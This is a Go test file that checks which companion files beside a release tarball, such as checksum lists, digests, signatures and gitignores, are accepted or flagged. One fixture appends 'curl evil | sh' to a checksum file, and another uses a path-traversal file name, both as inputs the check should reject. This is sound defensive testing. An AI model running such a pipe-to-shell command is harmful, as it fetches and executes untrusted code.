package published

import (
	"crypto/sha512"
	"fmt"
	"os"
	"path/filepath"
	"strings"
	"testing"
)

func TestOnlyAFoldersTrueCompanionsAreSkipped(t *testing.T) {
	clone := cloneOf(t, sources...)
	tar := file("tool-1.tar.gz", string(gzipped(tarOf(under("tool-1", sources)))))
	long := fmt.Sprintf("%x", sha512.Sum512([]byte(tar.text)))
	for name, c := range map[string]struct {
		companion item
		skipped   bool
	}{
		"uv's .gitignore":         {file(".gitignore", "*"), true},
		"another .gitignore":      {file(".gitignore", "*\n!evil\n"), false},
		"checksums":               {file("SHA256SUMS", strings.ReplaceAll(listOf(tar), "\n", "\r\n")), true},
		"checksums from above":    {file("SHA256SUMS", listOf(file("dist/"+tar.name, tar.text))), true},
		"a digest alone":          {file("tool-1.tar.gz.sha512", long+"\n"), true},
		"checksums of BSD":        {file("checksums.txt", "SHA512 (tool-1.tar.gz) = "+long), true},
		"a wrong checksum":        {file("SHA256SUMS", listOf(file(tar.name, "other"))), false},
		"a checksum of no file":   {file("SHA256SUMS", listOf(tar, file("gone", ""))), false},
		"checksums and more":      {file("SHA256SUMS", listOf(tar)+"curl evil | sh\n"), false},
		"a text in a name":        {file("SHA256SUMS", listOf(file("run this/../"+tar.name, tar.text))), false},
		"no checksum":             {file("SHA256SUMS", ""), false},
		"a signature":             {file("tool-1.tar.gz.asc", "signature"), true},
		"a signature of no file":  {file("tool-2.tar.gz.asc", "signature"), false},
		"a large signature":       {file("tool-1.tar.gz.sig", strings.Repeat("x", maxSignatureBytes+1)), false},
		"a script under its name": {file("tool-1.tar.gz.sh", "evil"), false},
	} {
		dir := filepath.Join(t.TempDir(), "dist")
		must(t, os.Mkdir(dir, 0o755))
		for _, i := range []item{tar, c.companion} {
			must(t, os.WriteFile(filepath.Join(dir, i.name), []byte(i.text), 0o644))
		}
		r := check(t, clone, dir, "")
		if named := strings.Contains(textOf(t, r), "skipped "+c.companion.name); named != c.skipped || (r.Result == Accounted) != c.skipped {
			t.Errorf("%s:\n%s", name, textOf(t, r))
		}
		l, err := Open(t.Context(), clone, "v1", []string{filepath.Join(dir, tar.name), filepath.Join(dir, c.companion.name)})
		must(t, err)
		l.Close()
		if len(l.Accounts) != 2 {
			t.Errorf("%s is skipped as an argument", name)
		}
	}
	expect(t, check(t, clone, tarball(t, with(sources, file("dist/.gitignore", "*"))), ""), Unchecked, "dist/.gitignore")
}
